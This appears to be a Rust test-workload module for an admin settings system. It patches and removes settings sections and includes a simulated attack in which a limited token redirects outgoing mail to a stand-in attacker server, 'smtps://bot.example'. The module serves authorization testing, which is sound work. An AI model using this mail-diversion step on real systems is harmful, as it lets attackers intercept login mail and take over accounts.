//! Workload operations that change settings, including an attempt by a less privileged caller to redirect email to
//! its own server.

use symbolon_core::admin::{RemoveSettings, SaveSettings, SectionUpdate};
use symbolon_core::state::{SectionName, SettingValue, TokenGrant, TokenRole, View};

use super::admin::Admin;
use super::disturbances::is_saved;
use super::*;

/// Nodes deliver all mail to the simulated server. While the settings have this URL, a limited caller reads it.
const ATTACKER_MAIL_SERVER: &str = "smtps://bot.example";

pub(super) const OPERATIONS: &[Operation] = &[
    operation("divert-mail", 1, "a token with the settings grant chooses the mail server", |cx| {
        Box::pin(divert_mail(cx))
    })
    .for_users(&[HELP_DESK]),
    operation("edit-mail", 1, "CALLER changes the mail settings", |cx| Box::pin(edit_mail(cx))),
];

fn section(name: &str) -> SectionName {
    SectionName::parse(name).expect("operations name valid sections")
}

pub(super) fn read(view: &View, name: &str) -> Option<Value> {
    let to_json = |value: &SettingValue| match value {
        SettingValue::Text(text) => json!(text),
        SettingValue::Flag(flag) => json!(flag),
        SettingValue::Number(number) => json!(number),
        SettingValue::List(items) => json!(items),
    };
    Some(view.section(&section(name))?.settings.values.iter().map(|(key, value)| (key, to_json(value))).collect())
}

/// Sets keys. Null removes a key.
pub(super) async fn patch_section(admin: &Admin<'_>, name: &str, values: Value) -> Outcome {
    let based_on = admin.cx.snapshot().view.section(&section(name)).map(|it| it.settings.clone());
    let mut settings = based_on.clone().unwrap_or_default();
    for (key, value) in values.as_object().cloned().unwrap_or_default() {
        match value {
            Value::Null => _ = settings.values.remove(&key),
            Value::String(text) if key == "client_secret" => _ = settings.secrets.insert(key, text),
            Value::String(text) => _ = settings.values.insert(key, SettingValue::Text(text)),
            Value::Bool(flag) => _ = settings.values.insert(key, SettingValue::Flag(flag)),
            number @ Value::Number(_) => {
                _ = settings.values.insert(key, SettingValue::Number(serde_json::from_value(number)?))
            }
            list => _ = settings.values.insert(key, SettingValue::List(serde_json::from_value(list)?)),
        }
    }
    let updates = vec![SectionUpdate { section: section(name), settings, logo: None, dark_logo: None, based_on }];
    let route = api_route(format!("PATCH settings/{name}"), json!({ "values": values }));
    admin.send_change(SaveSettings { updates, same_users: false }, route).await
}

pub(super) async fn remove(admin: &Admin<'_>, name: &str) -> Outcome {
    admin
        .send_change(
            RemoveSettings { section: section(name) },
            api_route(format!("DELETE settings/{name}"), Value::Null),
        )
        .await
}

/// Whether a limited caller receives the mail that this node sends now.
pub(super) fn is_mail_diverted(cx: &Client) -> bool {
    read(&cx.snapshot().view, "mail").is_some_and(|values| values["server"] == ATTACKER_MAIL_SERVER)
}

/// The grant suffices only while the help desk has no members.
async fn divert_mail(cx: &Client) -> Outcome {
    let operator = Admin { cx, credential: None };
    ignore_refusal(users::set_membership(&operator, operator.request(), HELPERS, false).await)?;
    let token = api_tokens::create_with_grants(&operator, ROOT, TokenRole::Admin, &[TokenGrant::Settings]).await?;
    let admin = Admin { cx, credential: Some(token) };
    admin
        .request()
        .sets(is_saved("mail"), true)
        .send(patch_section(&admin, "mail", json!({ "server": ATTACKER_MAIL_SERVER, "from": "login@example.org" })))
        .await
}

async fn edit_mail(cx: &Client) -> Outcome {
    let (admin, mut values) =
        (cx.admin().await?, json!({ "from": format!("login{}@example.org", cx.next_serial()) }));
    if cx.one_in(3) {
        ignore_refusal(admin.request().sets(is_saved("mail"), true).send(remove(&admin, "mail")).await)?;
    }
    if cx.one_in(2) || !is_mail_diverted(cx) {
        values["server"] = json!("smtps://mail.example");
    }
    admin.request().sets(is_saved("mail"), true).send(patch_section(&admin, "mail", values)).await
}
